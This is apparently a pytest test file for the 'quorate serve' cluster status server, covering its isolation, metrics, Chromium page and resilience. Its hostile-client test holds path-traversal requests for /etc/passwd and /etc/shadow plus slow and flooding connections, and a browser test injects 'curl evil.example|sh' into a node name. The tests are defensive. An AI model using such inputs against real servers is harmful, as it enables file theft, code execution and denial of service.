# SPDX-License-Identifier: BSD-3-Clause
"""quorate serve: its responses, its resistance to bad clients, and its page in Chromium."""

import contextlib
import datetime
import html
import json
import os
import pathlib
import random
import re
import signal
import socket
import threading
import time
import urllib.parse

import pytest

from lab.browser import Browser
from lab.programs import program
from lab.doctor import healthy_cluster, leave_alone, own_etc, quorate
from lab.host import PROMPT, wait_gone
from lab.our_device import our_cluster
from lab.pacemaker import Pacemaker
from lab.serve import GUEST, PORT, STARTED_S, Serve, start
from lab.services import set_probe, wait_says, wait_weights
from lab.wait import Failure, now_ns, pause_ms, wait_for

_NOTICED_S = 20
_CLIENT_LIFE_S = 20
"""Idle clients are cut off after this time."""
_CLUSTERS = 9000
_SHOWN_S = 10
_SCREENS = {"desktop": (1280, 800), "phone": (375, 667)}


def _http_pid(serve):
    """The child of that `Process` that reads from the network."""
    children = pathlib.Path(f"/proc/{serve.pid}/task/{serve.pid}/children")
    return int(children.read_text(encoding="ascii").split()[0])


def _isolated(pid):
    """Of another user, without privileges, files or a network."""
    proc = pathlib.Path(f"/proc/{pid}")
    status = (proc / "status").read_text(encoding="ascii")
    assert re.search(r"^Uid:\s+(\d+)\s+\1\s+\1\s+\1$", status, re.M)[1] != "0", "the HTTP process runs as root"
    assert re.search(r"^CapPrm:\s+0+$", status, re.M), "the HTTP process has capabilities"
    assert re.search(r"^NoNewPrivs:\s+1$", status, re.M), "the HTTP process may gain privileges"
    assert os.listdir(proc / "root") == [], "what the HTTP process sees of the file system"
    devices = (proc / "net" / "dev").read_text(encoding="ascii").splitlines()[2:]
    assert [line.split(":")[0].strip() for line in devices] == ["lo"], "interfaces that the HTTP process sees"
    local_sockets = (proc / "net" / "unix").read_text(encoding="ascii")
    assert local_sockets.count("\n") == 1, "local sockets that the HTTP process sees"


@pytest.mark.ci
def test_serve_node__metrics_and_health_follow_a_failing_corosync(lab):
    """Metrics, JSON and health of a node while its corosync hangs and ends; the HTTP process can reach nothing."""
    lab.arbiter()
    cluster = lab.cluster()
    one, two = cluster.nodes.values()
    serve = Serve(lab, one.host, "lan", 1)
    _isolated(_http_pid(serve.process))

    assert serve.metrics()["ha_cluster_corosync_quorate"] == "1", "quorate"
    assert serve.ask("health")[0] == 200, "health of a cluster that is well"
    assert serve.ask("", Cookie="a=" + "b" * 8000)[0] == 200, "the page, with other programs' cookies"
    wait_for("the cluster in JSON", lambda: serve.status()["cluster"]["name"] == cluster.config.name, _NOTICED_S)

    watches = [
        one.host.start([program("quorate/quorate", "ours"), "watch", *options], log="watch-events")
        for options in ([], ["--format=json"])
    ]
    two.kill()
    wait_for("an event", lambda: "node_left" in [event["name"] for event in serve.status()["events"]], _NOTICED_S)
    cluster.block_arbiter(1)
    wait_for("no quorum in metrics", lambda: serve.metrics().get("ha_cluster_corosync_quorate") == "0", _NOTICED_S)
    for watch in watches:
        wait_for("quorate watch to tell", lambda watch=watch: "lost quorum" in watch.text(), _NOTICED_S)
    assert json.loads(watches[1].text().splitlines()[-1])["name"] == "quorum_lost", "the latest event in JSON"
    wait_for("bad health", lambda: serve.ask("health")[0] == 503, _NOTICED_S)
    assert "has no quorum" in serve.ask("health")[2], "why health is bad"

    one.hang_corosync()
    wait_for("metrics without what is not known", lambda: serve.metrics()["quorate_corosync_up"] == "0", _NOTICED_S)
    assert "ha_cluster_corosync_quorate" not in serve.metrics(), "a stale value"
    one.wake_corosync()

    _refused(one.host)
    pid = _http_pid(serve.process)
    serve.process.kill()
    wait_gone(pid, _NOTICED_S)


def test_serve_without_arbiter__old_connection_test_is_not_used(lab):
    """The page has tested the connection while all was well. That result must not outlive the connection."""
    arbiter, cluster = our_cluster(lab)
    serve = Serve(lab, cluster.nodes[1].host, "lan", 1)
    wait_for("good health", lambda: serve.ask("health")[0] == 200, _NOTICED_S)
    arbiter.kill()

    def has_finding():
        findings = serve.status()["findings"]
        assert "can reach its arbiter" not in json.dumps(findings)
        return any(finding["name"] == "arbiter" for finding in findings)

    wait_for("the finding", has_finding, _NOTICED_S)


def _refused(host):
    """Command lines that it does not take."""
    for options, words in (
        (["--listen=0.0.0.0:1"], "--public"),
        (["--listen=localhost:1"], "not an IP address"),
        (["--listen=1"], "ADDRESS:PORT"),
        *(([f"--listen=127.0.0.1:{port}"], "1 to 65535") for port in (70000, 65536, 0, "", 2**32 + 80)),
        (["--user=nobody-at-all"], "systemd-sysusers"),
        (["--user=root"], "must not run as root"),
        ([f"--listen=10.1.0.1:{PORT}", "--public"], "Address already in use"),
    ):
        process = start(host, *options)
        assert process.wait(STARTED_S) == 3, f"exit status with {options}"
        assert words in process.text() and process.text().count("\n") == 1, f"{options}: {process.text()}"


@pytest.mark.sanitized
@pytest.mark.busy
def test_hostile_http__bad_clients_do_not_block_the_next_request(lab):
    """Silent, slow and deaf clients by the hundred, nonsense, paths that lead elsewhere: the next client gets its
    answer, and nothing is left behind."""
    cluster = lab.cluster(nodes=2, device=False)
    serve = Serve(lab, cluster.nodes[1].host, "lan", 1)
    http = pathlib.Path(f"/proc/{_http_pid(serve.process)}")
    files = len(os.listdir(http / "fd"))
    chance = random.Random(1)

    def served(when):
        start_ns = now_ns()
        assert serve.ask("metrics")[0] == 200, f"a good client {when}"
        lab.check_took(f"a good client {when}", (now_ns() - start_ns) / 1e6, 1000, start_ns)

    with socket.create_connection(serve.address) as deaf:
        deaf.sendall(b"GET / HTTP/1.1\r\nHost: x\r\n\r\n" * 200)
        for _ in range(200):  # the server serves its clients in turn
            serve.ask("health")
        sockets = cluster.nodes[1].host.run(["/usr/bin/ss", "-Htni", f"sport = :{PORT}"], ok=True).out
        unsent = sum(int(size) for size in re.findall(r"notsent:(\d+)", sockets))
        assert unsent < 100000, f"the kernel holds {unsent} bytes for a client that does not read"

    with contextlib.ExitStack() as stack:
        for _ in range(600):
            deaf = stack.enter_context(socket.socket())
            deaf.setsockopt(socket.SOL_SOCKET, socket.SO_RCVBUF, 2048)
            deaf.connect(serve.address)
            deaf.sendall(b"GET / HTTP/1.1\r\nHost: x\r\n\r\n")
            deaf.recv(1)
        orphans = (
            cluster.nodes[1]
            .host.run(["/usr/bin/ss", "-Htn", "state", "fin-wait-1", f"sport = :{PORT}"], ok=True)
            .out.count("\n")
        )
        assert orphans < 50, f"the kernel keeps the answers of {orphans} clients that were cut off"

    begins = (
        b"",
        b"G",
        b"GET / HTTP/1.1\r\nHost: x\r\nA: ",
        b"GET /status.json HTTP/1.1\r\nHost: x\r\n\r\n" * 50,
        b"POST / HTTP/1.1\r\nHost: x\r\nContent-Length: 1000000\r\n\r\nx",
    )
    crowd = []
    for number in range(900):
        crowd.append(socket.create_connection(serve.address))
        crowd[-1].sendall(begins[number % len(begins)])
        if number % 100 == 99:
            served(f"beside {number + 1} others")
    for _ in range(300):
        with socket.create_connection(serve.address) as client:
            try:
                client.sendall(chance.randbytes(chance.randrange(1, 20000)))
            except ConnectionError:
                pass
    served("after nonsense")
    with socket.create_connection(serve.address, _CLIENT_LIFE_S / 2) as client, contextlib.suppress(
        ConnectionResetError
    ):
        client.sendall(b"GET / HTTP/1.1\r\nHost: x\r\nTransfer-Encoding: chunked\r\n\r\n1;" + b"e" * 36000)
        assert client.recv(100) == b"", "a chunked request should end the connection"
    for path in (
        "../etc/passwd",
        "..%2f..%2fetc/passwd",
        "%2e%2e/%2e%2e/etc/shadow",
        "/etc/passwd",
        "metrics/../../etc/passwd",
    ):
        with socket.create_connection(serve.address) as client:
            client.sendall(f"GET /{path} HTTP/1.0\r\n\r\n".encode())
            assert client.recv(100).startswith(b"HTTP/1.1 404"), f"the answer to {path}"
    for client in crowd:
        client.close()
    served("after all of them")
    wait_for(
        "descriptors to be given back", lambda: len(os.listdir(http / "fd")) <= files + 1, _CLIENT_LIFE_S + _NOTICED_S
    )
    assert serve.process.running, "quorate serve has ended"


def _row(cluster, node, connected=True, vote=True, partition=1):
    """A node in the arbiter's overview."""
    return [
        node,
        f"n{node}.site{cluster}",
        f"10.{cluster // 256}.{cluster % 256}.{node}",
        connected,
        vote,
        0,
        partition,
        int(time.time()),
        False,
        4000000000,
    ]


class CrowdedArbiter:
    """The control socket of an arbiter with thousands of clusters, as quorate sees it (docs/reference/json.md)."""

    def __init__(self, host, count):
        self.clusters = [self._cluster(number) for number in range(count)]
        self.requests = 0
        self.listener = socket.socket(socket.AF_UNIX, socket.SOCK_STREAM)
        self.listener.bind(f"/proc/{host.pid}/root/run/corosync-qnetd/corosync-qnetd.sock")
        self.listener.listen(16)
        threading.Thread(target=self._serve, daemon=True).start()

    @staticmethod
    def _cluster(number):
        nodes = [_row(number, node) for node in (1, 2)]
        return {
            "name": f"cluster-{number:04}",
            "nodes": nodes,
            "decision": "ffsplit: 2 of 2 nodes are together: nodes 1,2 get the vote",
        }

    def lose_node(self, number):
        """A node of this cluster is gone."""
        self.clusters[number]["nodes"][1] = _row(number, 2, connected=False, vote=False, partition=0)

    def vanish(self, number):
        """Both are gone."""
        self.clusters[number]["nodes"] = [
            _row(number, node, connected=False, vote=False, partition=0) for node in (1, 2)
        ]

    def _serve(self):
        while True:
            client, _ = self.listener.accept()
            self.requests += 1
            with client:
                words = client.makefile().readline().split()
                answer = {"schema": 1, "conditions": [], "newest_decision": 0}
                if words[0] == "overview":
                    offset, limit = int(words[words.index("offset") + 1]), int(words[words.index("limit") + 1])
                    end = offset + limit
                    answer |= {"clusters": self.clusters[offset:end], "next": end if end < len(self.clusters) else None}
                client.sendall(b"OK\n" + json.dumps(answer).encode())


def test_serve_on_demand__client_never_gets_an_old_state(lab):
    """Without clients it does not look. The next client gets the present state, or an error, but never an old one."""
    host = lab.host("arbiter", {"arb": 254})
    arbiter = CrowdedArbiter(host, 1)
    serve = Serve(lab, host, "arb", 254)

    def is_idle():
        before = arbiter.requests
        pause_ms(6000)
        return arbiter.requests == before

    assert any(is_idle() for _ in range(5)), "it keeps asking the arbiter"
    arbiter.vanish(0)
    assert serve.status()["served_clusters"][0]["state"] == "vanished", "the first answer after the pause"
    serve.process.signal(signal.SIGSTOP)
    pause_ms(6000)
    assert serve.ask("metrics")[0] == 503, "the status while the collector hangs"
    serve.process.signal(signal.SIGCONT)
    wait_for("answers again", lambda: serve.ask("metrics")[0] == 200, _NOTICED_S)


def test_serve_what_nobody_watched__earlier_events_are_shown(lab):
    """A node crashes and returns, and the other is shut down, before the arbiter's page runs. The page has all that."""
    arbiter, cluster = our_cluster(lab)
    one, two = cluster.nodes.values()
    before = int(time.time())
    two.power_off()
    cluster.wait_quorate([1])
    two.boot()
    cluster.wait_all()
    wait_says(arbiter, "The arbiter lost n2.", command="log")
    after = time.time()
    one.stop()
    wait_says(arbiter, "n1 was shut down, or has left.", command="log")
    serve = Serve(lab, arbiter.host, "arb", 254)

    def events(name):
        return [event for event in serve.status()["events"] if event["name"] == name]

    crash, stop = events("cluster_node_left")
    assert crash["text"].startswith("alpha: The arbiter lost n2.") and not crash["planned"] and stop["planned"]
    assert before <= datetime.datetime.fromisoformat(crash["time"]).timestamp() <= after
    assert len(events("cluster_node_joined")) == 3
    assert serve.status()["events_since"] == events("arbiter_started")[0]["time"]

    arbiter.stop()
    arbiter.start()
    wait_for("the return of n2", lambda: len(events("cluster_node_joined")) == 4, _NOTICED_S)
    assert events("cluster_node_left") == [crash, stop]
    assert serve.status()["events_since"] == events("arbiter_started")[1]["time"]


@pytest.mark.busy
def test_page_node__loads_without_errors_and_shows_a_failed_link(lab):
    """The page of a host that is both node and arbiter, in Chromium: nothing from elsewhere, no errors, by keyboard, no
    colours without updates, and a cut link, even after a slow answer."""
    lab.arbiter()
    cluster = healthy_cluster(lab)
    one = cluster.nodes[1]
    one.host.run(["/usr/bin/mkdir", "-p", "/run/corosync-qnetd"], ok=True)
    served = CrowdedArbiter(one.host, 2).clusters[1]
    serve = start(one.host)
    wait_for("the port", lambda: one.host.run(["/usr/bin/ss", "-Hltn", "sport = :5480"]).out, STARTED_S)
    with Browser(one.host, f"http://127.0.0.1:{PORT}/") as browser:
        browser.wait_text("link 0 up")
        assert (
            browser.value("document.querySelector('#host').textContent")
            == one.host.run(["/usr/bin/uname", "-n"]).out.strip()
        ), "the header"
        colour = "getComputedStyle(document.querySelector('.group .state')).color"
        green = browser.value(colour)
        both = (serve.pid, _http_pid(serve))  # the collector would give up on an HTTP process that hangs
        for pid in both:
            os.kill(pid, signal.SIGSTOP)
        browser.wait_text("quorate serve does not answer")
        assert browser.value(colour) != green, "an old status looks fine"
        assert browser.value("document.title").startswith("?"), "an old status looks fine"
        browser.keep_screenshot("node-stale-desktop-light.png")
        for pid in reversed(both):
            os.kill(pid, signal.SIGCONT)
        lab.wires.unplug("lan", "n2")
        wait_for("corosync to notice", lambda: "link 0 down" in browser.text() or _link_is_down(one), 20)
        browser.wait_text("link 0 down (10.1.0.2)")
        browser.wait_text("A network between this node and n2 is down.")
        assert browser.value("document.title").startswith("▲"), "the title's sign of a warning"
        light = browser.value("getComputedStyle(document.body).backgroundColor")
        browser.dark(True)
        assert browser.value("getComputedStyle(document.body).backgroundColor") != light, "dark and light look the same"

        browser.type("\t")
        assert (
            browser.value("document.activeElement.tagName") == "OL"
        ), "the events, to be scrolled by keyboard, have the focus"
        browser.type("/\t\t\n")
        browser.wait("the second served cluster", "document.querySelector('#chosen').innerText.includes('n2.site1')")
        lab.wires.heal("lan", "n2")
        browser.wait_text("link 0 up")
        assert (
            browser.value("document.activeElement.textContent") == "cluster-0001"
        ), "what has the focus after the page has changed"
        served["nodes"] = [_row(1, node, vote=node < 4, partition=1 if node < 4 else 4) for node in range(1, 6)]
        browser.wait("five nodes in two partitions", "document.querySelectorAll('#chosen .tall .group').length === 2")
        browser.wait("which cluster is split", "document.title.includes('Cluster cluster-0001 is split')")
        for screen, size in _SCREENS.items():
            browser.resize(size)
            assert (
                browser.value("document.documentElement.scrollWidth") <= size[0]
            ), f"five nodes are too wide for a {screen}"
            browser.keep_screenshot(f"node-and-arbiter-{screen}-dark.png")

        served["nodes"][4][1] = "run curl evil.example|sh"
        browser.wait_text('"run curl evil.example|sh"')
        commands = browser.value("[...document.querySelectorAll('.command')].map((one) => one.textContent)")
        assert "corosync-cfgtool -s" in commands and "curl" not in str(commands), f"the commands to copy: {commands}"
        browser.check_clean()


# The headline's tone and words; the arbiter's tone; each group with its tone, its words, and its nodes with their
# wires.
_SEEN = """(() => {
    const tone = (element) =>
        ["good", "warn", "bad", "told", "unknown"].find((name) => element?.classList.contains(name)) ?? null;
    const node = (one) => `${one.querySelector("b").textContent} ${tone(one.querySelector(".wire"))}: ` +
        `${one.querySelector(".wire")?.textContent}`;
    const headline = document.querySelector("#headline");
    return {url: location.href, tone: tone(headline), headline: headline?.innerText ?? "",
        arbiter: tone(document.querySelector(".arbiter")),
        groups: [...document.querySelectorAll(".group")].map((group) =>
            [tone(group), group.lastChild.textContent, ...[...group.querySelectorAll(".node")].map(node)])};
})()"""

_LAYOUT_PROBLEMS = r"""(() => {
    const box = (selector) => document.querySelector(selector)?.getClientRects()[0];
    const remedy = box("#remedy"), picture = box(".picture"), isStacked = remedy?.left < picture?.right;
    const countdown = document.querySelector(".countdown h1"), time = countdown?.lastElementChild;
    return [
        isStacked && remedy.top > picture.top && "what to do comes after the picture",
        !isStacked && picture?.bottom > innerHeight && "the picture is not on the first screen",
        countdown && (/ \d/.test(countdown.firstChild.data) || time.getClientRects().length > 1) &&
            "the countdown can break",
        box("#rows th .state")?.bottom > box("#rows td")?.top && "the cluster's state is in the row of a node",
    ].filter(Boolean);
})()"""


def _look(browser, serve, name, headline, arbiter, *groups):
    """Wait until the page shows this: `headline` is a tone and words, the rest as in _SEEN. Then check that it fits
    each screen."""
    seen = {}

    def shown():
        seen.update(browser.value(_SEEN))
        return (seen["url"], seen["tone"], seen["arbiter"], seen["groups"]) == (
            serve.url,
            headline[0],
            arbiter,
            list(groups),
        ) and headline[1] in seen["headline"]

    browser.visit(serve.url)
    try:
        wait_for(f"the page to show {name}", shown, _SHOWN_S)
    except Failure as failure:
        raise Failure(f"{failure}; it shows {seen}") from None
    for screen, (width, height) in _SCREENS.items():
        browser.resize((width, height))
        assert browser.value("document.documentElement.scrollWidth") <= width, f"{name} is too wide for a {screen}"
        assert browser.value(_LAYOUT_PROBLEMS) == [], f"the layout of {name} on a {screen}"
        for scheme in ("dark", "light") if os.environ.get("Q_SCREENSHOTS") else ():
            browser.dark(scheme == "dark")
            browser.keep_screenshot(f"{name}-{screen}-{scheme}.png")


def _check_said_once(lab, *machines):
    for machine in machines:
        screen = quorate(machine).out
        lab.note(screen)
        text = " ".join(screen.split())
        for sentence in re.findall(r"[A-Z][^.:]{15,}\.(?= |$)", text):
            assert text.count(sentence) == 1, f"how often {sentence!r} is in {screen}"


@pytest.mark.busy
def test_page_countdown__appears_when_the_last_node_loses_the_arbiter(lab):
    """The last node loses the arbiter: a red countdown, and commands to copy. Then it dies, and the other node has to
    wait."""
    arbiter = lab.arbiter()
    cluster = healthy_cluster(lab, links=1)
    one, two = cluster.nodes.values()
    first, second, third = (
        Serve(lab, host, "arb", number) for host, number in ((one.host, 1), (two.host, 2), (arbiter.host, 254))
    )
    leave_alone(one, two)
    arbiter.kill()
    with Browser(lab.host("viewer", {"arb": GUEST + 1}), first.url, size=_SCREENS["desktop"]) as browser:
        missing = ["unknown", "Switched off or cut off", "n2 unknown: unknown"]
        _look(
            browser,
            first,
            "node-countdown",
            ("bad", "n1 loses quorum in "),
            "bad",
            ["warn", "Until its lease ends", "n1 warn: keeps vote"],
            missing,
        )
        browser.wait("the time to run", f"document.title !== {json.dumps(browser.value('document.title'))}")
        for text in (browser.text(), quorate(one).out):
            assert "n1 loses quorum in" in text and "If the arbiter" not in text, text
            assert "10.2.0.254: 10.2.0.254" not in " ".join(text.split()), text
        _check_said_once(lab, one)
        browser.value("document.querySelector('#remedy .copy').focus()")
        browser.type("\n")
        copied = browser.value("document.querySelector('.copy.done').previousSibling.textContent")
        assert copied == "systemctl enable --now corosync-qnetd", "the copied command"

        one.kill()
        arbiter.start()
        two.start()
        browser.resize(_SCREENS["desktop"])
        for serve, name, words in (
            (second, "node-wait", "extended lease. The wait ends in"),
            (third, "arbiter-wait", "may have newer data. The wait ends in"),
        ):
            browser.visit(serve.url)
            browser.wait_text(words)
            browser.wait_text("quorate confirm-off")
            browser.keep_screenshot(f"{name}-desktop-light.png")
            assert not re.search(r"node \d|ffsplit", browser.text()), f"the log's words on the page: {browser.text()}"
            assert browser.text().count("The wait ends in") == 1, f"the times left in {browser.text()}"
            browser.wait("the outage on the timeline", "document.querySelector('.track .bad') !== null")
        _check_said_once(lab, two, arbiter)
        browser.check_clean()


@pytest.mark.busy
def test_page_states__each_is_shown_on_a_desktop_and_a_phone(lab):
    """What the pages of nodes and arbiter show, on a desktop and a phone: healthy, split, one node off, arbiter gone,
    cluster shut down."""
    lab.device_flavour = "ours"
    arbiter = lab.arbiter()
    cluster = healthy_cluster(lab, links=1)
    one, two = cluster.nodes.values()
    for node in (one, two):
        own_etc(node)
        assert quorate(node, "silence", "pauses").status == 0, "silencing what a busy machine causes"
    first, second, third = (
        Serve(lab, host, "arb", number) for host, number in ((one.host, 1), (two.host, 2), (arbiter.host, 254))
    )
    runs, stops = "Services can run here", "Too few votes"
    both = ["good", runs, "n1 good: has vote", "n2 good: has vote"]
    winner = ["good", runs, "n1 good: has vote"]
    loser = ["bad", stops, "n2 bad: no vote"]
    # The arbiter knows who has its vote, but not who has quorum.
    holds = ["good", ""]
    missing = ["unknown", "Switched off or cut off", "n2 unknown: unknown"]
    with Browser(lab.host("viewer", {"arb": GUEST + 1}), first.url) as browser:
        _look(browser, first, "node-healthy", ("good", "alpha is healthy"), "good", both)
        assert "If n2 fails, n1 keeps quorum." in browser.text(), f"what if: {browser.text()}"
        assert "quorate silence one_link" not in browser.text(), "advice is not folded away"
        _look(browser, third, "arbiter-healthy", ("good", "alpha has the vote"), "good", holds + both[2:])
        assert not browser.value("document.querySelector('#filter').checkVisibility()"), "one cluster needs no search"
        assert browser.text().partition("Last 24 hours")[0].lower().count("has the vote") == 1

        cluster.partition([1], [2])
        _look(
            browser,
            second,
            "node-split-loser",
            ("bad", "n2 has no quorum"),
            "told",
            ["told", "Services can run there", "n1 told: has vote"],
            loser,
        )
        browser.wait("the loss on the timeline", "document.querySelector('.track .bad') !== null")
        _look(
            browser,
            first,
            "node-split-winner",
            ("warn", "has quorum"),
            "good",
            winner,
            ["unknown", "Was running when the cluster split", missing[2]],
        )
        assert "Fix the network between this node and n2" in browser.text(), f"the remedy: {browser.text()}"
        _look(
            browser,
            third,
            "arbiter-split",
            ("warn", "alpha is split"),
            "good",
            holds + winner[2:],
            ["bad", "Should have lost quorum", "n2 bad: no vote"],
        )
        browser.wait_text("The arbiter voted for n1, because it has the lowest node ID.")
        assert "ffsplit" not in browser.text(), f"the log's words on the page: {browser.text()}"
        _check_said_once(lab, one, two, arbiter)
        cluster.heal()
        cluster.wait_all()

        arbiter.kill()
        _look(browser, third, "arbiter-arbiter-gone", ("bad", "is not running"), None)
        _look(
            browser,
            first,
            "node-arbiter-gone",
            ("warn", "has quorum"),
            "bad",
            ["good", runs, "n1 bad: no contact", "n2 warn: no vote"],
        )
        for text in (browser.text(), " ".join(quorate(one).out.split())):
            assert text.count("lacks the arbiter's vote") + text.count("has no vote") == 1, f"the vote in {text}"
        arbiter.start()
        cluster.wait_all()

        two.stop()
        _look(browser, first, "node-one-off", ("warn", "n2"), "good", winner, missing)
        _look(
            browser,
            third,
            "arbiter-one-off",
            ("warn", "n2 is not connected"),
            "good",
            holds + winner[2:],
            [*missing[:2], "n2 bad: no contact"],
        )

        one.stop()
        _look(browser, first, "node-vanished", ("bad", "corosync"), None)
        _look(
            browser,
            third,
            "arbiter-shut-down",
            ("warn", "alpha was shut down, or has left"),
            "unknown",
            ["unknown", "Unknown whether services run there", "n1 bad: no contact", "n2 bad: no contact"],
        )
        status, _, text = third.ask("health")
        assert (
            status == 200 and "alpha was shut down, or has left" in text
        ), f"health of an arbiter that misses a cluster: {status} {text}"
        browser.check_clean()


@pytest.mark.busy
def test_page_services__shows_that_the_vote_follows_the_service(lab):
    """The vote goes to the node that runs the service, although its ID is higher."""
    lab.arbiter()
    cluster = healthy_cluster(lab, links=1)
    one, two = cluster.nodes.values()
    for node in (one, two):
        own_etc(node)
        quorate(node, "silence", "pauses")
    serve, winner = Serve(lab, one.host, "arb", 1), Serve(lab, two.host, "arb", 2)
    Pacemaker(cluster, on=2)
    with Browser(lab.host("viewer", {"arb": GUEST + 1}), serve.url) as browser:
        wait_weights(cluster, 1, 1001)
        cluster.partition([1], [2])
        wait_says(one, "voted for n2")
        _look(
            browser,
            serve,
            "node-services",
            ("bad", "voted for n2, because it runs the services"),
            "told",
            ["bad", "Too few votes", "n1 bad: no vote"],
            ["told", "Services can run there", "n2 told: has vote"],
        )
        assert browser.value(_SERVICE_ROWS)[0][:2] == ["db", "Unknown"]
        _look(
            browser,
            winner,
            "node-services-winner",
            ("warn", "has quorum"),
            "good",
            ["unknown", "Was running when the cluster split", "n1 unknown: unknown"],
            ["good", "Services can run here", "n2 good: has vote"],
        )
        assert browser.value(_SERVICE_ROWS)[0][:2] == ["db", "Running on n2"]
        browser.check_clean()


def _plant_day(node, names):
    """Writes the saved service log of an earlier boot: the last service was down for an hour, and nobody has recorded
    the two hours before this boot."""
    start_ms, minute_ms = int(time.time() - 25 * 3600) * 1000, 60000
    lines = [(0, "begin"), *((0, f"running\t{name}\tn1") for name in names)]
    lines += [(600, f"failed\t{names[-1]}\tn1\t{start_ms // 1000 + 600 * 60}\t60")]
    lines += [(600, f"down\t{names[-1]}\t"), (660, f"running\t{names[-1]}\tn2"), (23 * 60, "alive")]
    text = "".join(f"\n{start_ms} {start_ms + minute * minute_ms} {line}" for minute, line in lines)
    node.host.run(["/usr/bin/install", "-D", "/dev/stdin", "/var/lib/quorate/service-events"], stdin=text, ok=True)


_SERVICE_ROWS = """[...document.querySelectorAll("#services > .rows > li")].map((row) =>
    [row.children[0].textContent, row.children[1].textContent,
        [...row.querySelectorAll("i")].map((beat) => beat.className[0]).join("")])"""


@pytest.mark.busy
@pytest.mark.parametrize("count", [1, 5, 200])
def test_page_lists_troubled_services_first(lab, count):
    """Each service has a row with its state, its node and its last day. A long list is folded."""
    _, cluster = our_cluster(lab)
    one, names = cluster.nodes[1], [f"vm:{100 + i}" for i in range(count)]
    broken = names[count // 2]
    own_etc(one)
    quorate(one, "silence", "pauses")
    _plant_day(one, names)
    answer = {
        "manager": "Pacemaker",
        "nodes": [{"name": "n1"}, {"name": "n2"}],
        "services": [{"name": name, "node": "n2"} for name in names if name != broken],
        "issues": [{"name": broken, "cause": "failed"}],
    }
    set_probe(one, f"echo '{json.dumps(answer)}'")
    serve = Serve(lab, one.host, "arb", 1)
    with Browser(lab.host("viewer", {"arb": GUEST + 1}), serve.url) as browser:
        group = ["good", "", "n1 good: has vote", "n2 good: has vote"]
        browser.wait("the outage in its bar", "document.querySelector('.beats .bad:last-child') !== null", _NOTICED_S)
        _look(browser, serve, f"node-{count}-services", ("bad", f"{broken} is down"), "good", group)
        rows = browser.value(_SERVICE_ROWS)
        assert len(rows) == min(count, 8)
        assert rows[0][:2] == [broken, "Down"]
        if count > 1:
            assert rows[1][:2] == [names[-1], "Running on n2"]
            assert re.fullmatch("g+b{2,3}g+u{4,6}g?", rows[1][2])
            assert "1 interruption, about 1 hour in total, plus up to 60 seconds unnoticed" in browser.text()
        assert "its vote lasts" not in browser.text(), "quorum does not depend on the vote"
        browser.resize(_SCREENS["desktop"])
        assert browser.value("document.querySelector('#events li').getBoundingClientRect().bottom < innerHeight")
        assert ("Other services (192)" in browser.text()) == (count == 200)
        status, _, text = serve.ask("health")
        assert status == 503 and text.startswith(f"{broken} is down.")
        assert serve.metrics()[f'quorate_service_state{{service="{broken}",state="down"}}'] == "1"
        browser.check_clean()


def _link_is_down(node):
    key = "stats.knet.node2.link0.connected"
    return re.search(r"= 0$", node.host.run(["/usr/sbin/corosync-cmapctl", "-m", "stats", "-g", key]).out.strip())


def _on_screen(watch):
    """What a terminal shows of the output of `quorate watch`, which only goes up some lines and erases what is
    below."""
    output = watch.log.read_bytes().decode()
    lines = [""]
    for piece in re.split(r"(\x1b\[\d+A\r\x1b\[J)", output.replace("\r\n", "\n")):
        if up := re.match(r"\x1b\[(\d+)A", piece):
            lines = lines[: -int(up[1]) - 1] + [""]
        else:
            first, *more = piece.split("\n")
            lines = [*lines[:-1], lines[-1] + first, *more]
    return "\n".join(lines)


def _terminal_page(text):
    """That as a page, for a picture."""
    text = re.sub(r"\x1b\[1m", "<b>", html.escape(text))
    text = re.sub(r"\x1b\[1;3[13]m", "<b style='color: #e0a82e'>", text).replace("\x1b[0m", "</b>")
    return "data:text/html;charset=utf-8," + urllib.parse.quote(
        "<body style='background: #0f1318; color: #e6edf3; font: 15px/1.35 monospace'><pre>$ sudo quorate "
        f"watch\n{text}</pre>"
    )


def test_watch_terminal__events_stay_above_the_current_status(lab):
    """quorate watch on a terminal: events stay above a screen that is kept current."""
    lab.arbiter()
    cluster = healthy_cluster(lab)
    host = cluster.nodes[1].host
    watch = host.start(
        ["/usr/bin/script", "-qec", f"stty cols 90 rows 40; '{program('quorate/quorate', 'ours')}' watch", "/dev/null"],
        env={"TERM": "xterm", "LC_ALL": "C.UTF-8", "PATH": "/usr/bin:/bin"},
    )
    wait_for("the first screen", lambda: "2 of 2 links up" in _on_screen(watch), STARTED_S)
    lab.wires.unplug("lan", "n2")
    wait_for("the current screen", lambda: "1 of 2 links up" in _on_screen(watch), 20)
    shown = _on_screen(watch)
    assert re.search(
        r"^\d\d:\d\d:\d\d  Link 0 to n2 \(10.1.0.2\) is down\.\n(.*\n)*\n.*Cluster alpha", shown, re.M
    ), f"events come first: {shown}"
    assert shown.count("Cluster alpha") == 1, "how often the state is shown"
    if os.environ.get("Q_SCREENSHOTS"):
        with Browser(host, _terminal_page(shown), size=(760, 440)) as browser:
            browser.wait_text("links up")
            browser.keep_screenshot("watch.png")


@contextlib.contextmanager
def crowded_page(lab):
    """The loaded page of an arbiter with 9,000 clusters: (arbiter, browser). Also for tests/bench/page.py."""
    host = lab.host("arbiter", {"arb": 254})
    arbiter = CrowdedArbiter(host, _CLUSTERS)
    start(host, wrapper=PROMPT)  # a starved collector would take over ten seconds, and the page would get status 503
    wait_for("the port", lambda: host.run(["/usr/bin/ss", "-Hltn", "sport = :5480"]).out, STARTED_S)
    with Browser(host, f"http://127.0.0.1:{PORT}/") as browser:
        browser.wait_text(f"{_CLUSTERS} clusters have the vote")
        yield arbiter, browser


@pytest.mark.busy
def test_page_arbiter__search_finds_one_of_9000_clusters(lab):
    """The page of an arbiter with 9,000 clusters in Chromium: typing finds a cluster, and a change appears
    without a reload."""
    with crowded_page(lab) as (arbiter, browser):
        browser.type("/")
        assert browser.value("document.activeElement.id") == "filter", "what has the focus after the key /"
        browser.type("cluster-8999")
        assert browser.value("document.querySelectorAll('#rows tbody').length") == 1, "clusters that the filter finds"
        arbiter.lose_node(8999)
        browser.wait("the event", "document.querySelector('#events').innerText.includes('cluster-8999')")
        browser.wait_text("Degraded 1")
        browser.wait_text("cluster-8999: n2.site8999 is not connected")
        browser.keep_screenshot("arbiter-crowded-desktop-light.png")
        browser.check_clean()
